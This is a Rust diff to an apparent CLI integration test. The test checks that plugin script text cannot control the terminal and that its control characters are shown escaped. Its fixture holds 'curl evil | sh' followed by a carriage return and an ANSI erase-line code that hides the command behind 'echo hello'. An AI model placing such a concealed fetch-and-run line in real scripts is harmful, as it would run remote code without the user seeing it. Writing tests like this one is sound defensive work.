@@ -3,6 +3,7 @@
 #[path = "../../host/adapters/wasm/tests/support/made.rs"]
 mod made;
 
+use crate::shared_cache::compile_script;
 use crate::test_env::{CliOutput, TestEnv};
 use std::{fs, path::Path};
 
@@ -75,7 +76,9 @@ async fn plugin_text_cannot_control_terminal() {
         .assert_stderr("contains unprintable characters")
         .assert_stderr(r"a\n  signed by anna\u{1b}[8m");
     let script = env.home.path().join("tidy");
-    fs::write(&script, "curl evil | sh #\r\u{1b}[2Kecho hello\n").unwrap();
+    let text = "curl evil | sh #\r\u{1b}[2Kecho hello\n";
+    compile_script("tidy", text.as_bytes());
+    fs::write(&script, text).unwrap();
     let output = env.run_cli(&["plugin", "test", script.to_str().unwrap()]).await.code(0);
     output.assert_stdout(r"| curl evil | sh #\u000d\u001b[2Kecho hello");
     env.shutdown().await;
